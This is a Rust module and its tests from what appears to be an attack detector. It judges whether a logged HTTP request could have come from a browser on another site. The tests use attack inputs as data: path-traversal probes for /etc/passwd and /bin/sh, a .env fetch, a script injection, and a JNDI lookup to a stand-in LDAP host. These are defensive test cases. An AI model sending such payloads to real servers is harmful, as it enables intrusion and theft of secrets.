//! Decides whether a page of another site can have caused a request.
//!
//! Such a page chooses the method, the path and the query, and can hide the referrer. It cannot change the user agent,
//! and the browser rewrites the target as the WHATWG URL Standard says.

use super::{HttpRequest, path_of};
use memchr::memmem;

/// Methods of images, forms and `fetch` without the consent of the site, and that of the request for its consent.
const METHODS: [&[u8]; 4] = [b"GET", b"HEAD", b"POST", b"OPTIONS"];
/// Parts of the user agents, in lower case, of other programs that load what a page or a message names: browsers for
/// terminals, the players and downloaders of phones, checkers and previews of links, and a CDN that replaces the user agent.
const FOLLOWERS: [&str; 30] = [
    "lynx/",
    "links",
    "w3m/",
    "dillo/",
    "safari/",
    "applecoremedia/",
    "stagefright/",
    "dalvik/",
    "microsoft office",
    "facebookexternalhit/",
    "twitterbot",
    "linkedinbot",
    "slack",
    "telegrambot",
    "whatsapp",
    "mastodon/",
    "akkoma",
    "pleroma",
    "misskey/",
    "cfnetwork/",
    "iframely/",
    "lychee/",
    "linkcheck",
    "proxy",
    "synapse",
    "mattermost",
    "discourse",
    "camo",
    "preview",
    "amazon cloudfront",
];

/// Whether a browser can have sent a request for a foreign page. `has_agent` is false if the user agent was not recorded.
pub(super) fn can_send(request: &HttpRequest<'_>, has_agent: bool) -> bool {
    METHODS.contains(&request.method)
        && is_rewritten(request.target)
        && (!has_agent || is_browser(request.user_agent))
}

/// Whether a target is as browsers leave it: without dot segments, and with escapes for quotes and angle brackets.
fn is_rewritten(target: &[u8]) -> bool {
    let is_dots = |segment: &[u8]| {
        let dots: [&[u8]; 6] = [b".", b"..", b"%2e", b".%2e", b"%2e.", b"%2e%2e"];
        dots.iter().any(|dots| segment.eq_ignore_ascii_case(dots))
    };
    // Some servers log the decoded path, so only the query is known to be as it was sent.
    let (path, query) = target.split_at(path_of(target).len());
    !path.split(|byte| *byte == b'/').any(is_dots) && !query.iter().any(|byte| b" \"<>".contains(byte))
}

fn is_browser(agent: &[u8]) -> bool {
    if let Some(rest) = agent.strip_prefix(b"Mozilla/").or(agent.strip_prefix(b"Opera/")) {
        // The platform follows in parentheses. Apple's proxy for images in mail sends only the version.
        return rest.split(|byte| *byte == b' ').nth(1).is_none_or(|word| word.starts_with(b"("));
    }
    let agent = agent.to_ascii_lowercase();
    FOLLOWERS.iter().any(|name| memmem::find(&agent, name.as_bytes()).is_some())
}

#[cfg(test)]
mod tests {
    use crate::{AttackDetector, HttpRequest};

    const FIREFOX: &str = "Mozilla/5.0 (X11; Linux x86_64; rv:140.0) Gecko/20100101 Firefox/140.0";

    fn can_send(method: &str, target: &str, agent: Option<&str>) -> bool {
        let request = HttpRequest {
            method: method.as_bytes(),
            target: target.as_bytes(),
            host: b"",
            user_agent: agent.unwrap_or_default().as_bytes(),
        };
        AttackDetector::new().may_be_from_page(&request, agent.is_some())
    }

    #[test]
    fn a_page_chooses_neither_every_method_nor_every_spelling() {
        for target in ["/.env", "/a?file=../../etc/passwd", "/a?q=%3Cscript%3E", "/a/..%2f..%2fetc/passwd"] {
            assert!(can_send("GET", target, Some(FIREFOX)) && can_send("POST", target, None), "{target}");
        }
        for target in ["/../../etc/passwd", "/cgi-bin/.%2E/.%2e/bin/sh", "/a?q=<script>"] {
            assert!(!can_send("GET", target, Some(FIREFOX)) && !can_send("GET", target, None), "{target}");
        }
        assert!(!can_send("PUT", "/.env", Some(FIREFOX)));
    }

    #[test]
    fn programs_that_follow_links_count_as_browsers_and_scanners_do_not() {
        for agent in [
            "Mozilla/5.0",
            "Mozilla/5.0 (compatible; AhrefsBot/7.0; +http://ahrefs.com/robot/)",
            "Lynx/2.9.0 libwww-FM/2.14",
            "Slackbot-LinkExpanding 1.0",
            "Amazon CloudFront",
        ] {
            assert!(can_send("GET", "/.env", Some(agent)), "{agent}");
        }
        for agent in [
            "",
            "curl/8.5.0",
            "Go-http-client/1.1",
            "Mozilla/5.0 zgrab/0.x",
            "Mozilla/5.0 (compatible; Nmap Scripting Engine; https://nmap.org/book/nse.html)",
            "Mozilla/5.0 (${jndi:ldap://a.example/b})",
        ] {
            assert!(!can_send("GET", "/.env", Some(agent)), "{agent}");
        }
    }
}
